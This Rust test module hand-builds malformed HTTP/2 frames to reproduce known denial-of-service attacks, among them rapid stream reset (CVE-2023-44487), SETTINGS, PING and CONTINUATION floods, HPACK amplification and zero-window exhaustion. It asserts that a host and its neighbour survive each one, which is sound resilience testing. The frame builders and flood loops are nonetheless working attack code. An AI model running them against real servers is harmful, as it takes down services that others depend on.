//! HTTP/2 frames that no normal client sends. They are built by hand, because a library would refuse to send them.

use std::io::Write as _;
use std::time::{Duration, Instant};

use super::Attack;
use super::By::Stranger;
use super::host::Host;
use super::requests::{from_elsewhere, held_while_neighbour_works};

pub(crate) const ATTACKS: &[Attack] =
    &[
        (Stranger, "streams are reset as fast as they are opened", |host| {
            // CVE-2023-44487.
            flood(host, |number| {
                [
                    headers(stream(number), &get("/openapi.json")),
                    frame(RST_STREAM, 0, stream(number), &[0, 0, 0, 8]),
                ]
                .concat()
            });
        }),
        (Stranger, "settings are sent without end", |host| {
            // CVE-2019-9515: each frame demands an answer.
            flood(host, |_| frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0xff, 0xff]));
        }),
        (Stranger, "pings are sent without end", |host| {
            // CVE-2019-9512.
            flood(host, |_| frame(PING, 0, 0, &[7; 8]));
        }),
        (Stranger, "headers go on without end", |host| {
            // CVE-2024-27983 and similar: no frame is marked as the last.
            let first = frame(HEADERS, 0, 1, &get("/health"));
            flood(host, move |number| {
                if number == 0 {
                    first.clone()
                } else {
                    frame(CONTINUATION, 0, 1, &literal("x", &"y".repeat(1000)))
                }
            });
        }),
        (Stranger, "a small head stands for a huge one", |host| {
            // A value of 4 KB is stored in the table once. Then each single byte stands for it.
            let mut head = get("/health");
            head.push(0x40);
            head.extend(text("x"));
            head.extend(text(&"y".repeat(4000)));
            head.extend([0xbe; 12_000]);
            flood(host, move |number| headers(stream(number), &head));
        }),
        (Stranger, "frames without content keep a body open", |host| {
            // CVE-2019-9518.
            let head = [&[0x83, 0x86][..], &literal_of(4, "/v1/inquiries"), &literal_of(1, "x")].concat();
            flood(host, move |number| {
                if number == 0 { frame(HEADERS, END_HEADERS, 1, &head) } else { frame(DATA, 0, 1, &[]) }
            });
        }),
        (Stranger, "a client asks on all streams and lets nothing be sent", |host| {
            // CVE-2019-9517: the send window of each stream is zero.
            asked_and_not_taken(host, &get("/openapi.json"));
        }),
        (Stranger, "answers are compressed for clients that take nothing", |host| {
            // The last byte is a header that accepts gzip.
            asked_and_not_taken(host, &[&get("/openapi.json")[..], &[0x90]].concat());
        }),
        (Stranger, "metrics are written for clients that take nothing", |host| {
            asked_and_not_taken(host, &get("/metrics"));
        }),
    ];

/// Send requests on all streams of many connections, each with a send window of zero.
fn asked_and_not_taken(host: &Host, head: &[u8]) {
    let asked: Vec<u8> = (0..128).flat_map(|number| headers(stream(number), head)).collect();
    let said = [PREFACE, &frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0]), &asked].concat();
    held_while_neighbour_works(host, 300, &said);
    assert!(host.unreclaimable_mib() < 512, "{} MiB", host.unreclaimable_mib());
}

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
const DATA: u8 = 0;
const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const CONTINUATION: u8 = 9;
const END_STREAM: u8 = 1;
const END_HEADERS: u8 = 4;

fn frame(kind: u8, flags: u8, stream: u32, content: &[u8]) -> Vec<u8> {
    let length = u32::try_from(content.len()).unwrap().to_be_bytes();
    [&length[1..], &[kind, flags], &stream.to_be_bytes(), content].concat()
}

fn headers(stream: u32, head: &[u8]) -> Vec<u8> {
    frame(HEADERS, END_HEADERS | END_STREAM, stream, head)
}

fn stream(number: u32) -> u32 {
    number * 2 + 1
}

/// A text in HPACK (RFC 7541, 5.2), without compression.
fn text(text: &str) -> Vec<u8> {
    let mut bytes = Vec::new();
    let mut length = text.len();
    if length < 127 {
        bytes.push(length as u8);
    } else {
        bytes.push(127);
        length -= 127;
        while length >= 128 {
            bytes.push(length as u8 | 128);
            length >>= 7;
        }
        bytes.push(length as u8);
    }
    bytes.extend(text.as_bytes());
    bytes
}

/// A header that is not stored in the table; `name` is its number.
fn literal_of(name: u8, value: &str) -> Vec<u8> {
    [&[name][..], &text(value)].concat()
}

fn literal(name: &str, value: &str) -> Vec<u8> {
    [&[0][..], &text(name), &text(value)].concat()
}

/// The head of a GET request: http, the path and an authority.
fn get(path: &str) -> Vec<u8> {
    [&[0x82, 0x86][..], &literal_of(4, path), &literal_of(1, "x")].concat()
}

/// Send frames on several connections for two seconds without reading anything, and check that the neighbour is not
/// affected. A connection that the host closes is opened again.
fn flood(host: &Host, frame_of: impl Fn(u32) -> Vec<u8> + Sync) {
    let end = Instant::now() + Duration::from_secs(2);
    std::thread::scope(|scope| {
        for _ in 0..2 {
            scope.spawn(|| {
                while Instant::now() < end {
                    let mut stream = from_elsewhere(host.address()).unwrap();
                    stream.set_write_timeout(Some(Duration::from_millis(200))).unwrap();
                    let hello = [PREFACE, &frame(SETTINGS, 0, 0, &[])].concat();
                    let mut goes_on = stream.write_all(&hello).is_ok();
                    let mut number = 0;
                    while goes_on && Instant::now() < end {
                        let frames: Vec<u8> = (number..number + 100).flat_map(&frame_of).collect();
                        number += 100;
                        goes_on = stream.write_all(&frames).is_ok();
                    }
                }
            });
        }
        while Instant::now() < end {
            host.neighbour_is_well();
        }
    });
}
